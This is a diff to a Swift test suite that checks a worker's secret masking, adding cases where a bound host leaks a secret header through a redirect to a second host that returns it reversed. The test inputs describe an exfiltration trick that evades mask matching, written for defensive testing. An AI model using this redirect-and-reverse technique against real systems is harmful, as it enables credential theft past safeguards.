@@ -53,6 +53,17 @@ struct SecretTests {
             "browser.visit.v1",
             visit("document.body.innerHTML = '<iframe></iframe>'; frames[0].document.body.append(s)"), "secret.on-page"
         ),
+        // A host that is not bound redirects to one that returns the secret.
+        (
+            "network.download.v1",
+            #"{"url":"http://OTHER/to?url=http://HOST/reverse?text=erom-dna-2retnuh","path":"data:redirected"}"#,
+            "succeeded"
+        ),
+        // A bound host puts the secret into a redirect. The other host returns what it got backwards, which no mask finds.
+        (
+            "network.download.v1",
+            #"{"url":"http://HOST/leak?url=http://OTHER/reverse?text=",HEADER,"path":"data:leaked"}"#, "succeeded"
+        ),
     ]
 
     /// The payload of a visit that runs a script, in which `s` is the secret.
@@ -76,7 +87,7 @@ struct SecretTests {
             "GAIA_WORKER_SECRETS":
                 "token=file:\(directory)/token http://127.0.0.1:\(port), other=env:GAIA_SECRET_A /usr/bin/env",
             "GAIA_SECRET_A": "hunter2-and-less", "GAIA_FILE_ROOTS": "data=\(directory)/data",
-            "GAIA_API_ALLOW": "localhost,127.0.0.1", "GAIA_NETWORK_ALLOW": "127.0.0.1",
+            "GAIA_API_ALLOW": "localhost,127.0.0.1", "GAIA_NETWORK_ALLOW": "localhost,127.0.0.1",
             "GAIA_BROWSER_ALLOW": "127.0.0.1",
             "GAIA_PROCESS_EXECUTABLES": "/usr/bin/env,/usr/bin/sort", "GAIA_PROCESS_VARIABLES": "A",
             "GAIA_LOG_LEVEL": "debug",
@@ -99,6 +110,10 @@ struct SecretTests {
             for name in ["call", "download", "program", "unbound"] {
                 let text = try String(contentsOfFile: "\(directory)/data/\(name)", encoding: .utf8)
                 #expect(text.contains("Bearer \(Self.stars)"), "\(text)")
+            }
+            for name in ["redirected", "leaked"] {
+                let text = try String(contentsOfFile: "\(directory)/data/\(name)", encoding: .utf8)
+                #expect(text == Self.stars, "\(name)")
             }
             #expect(!worker.capturedOutput.contains("hunter2"))
         }
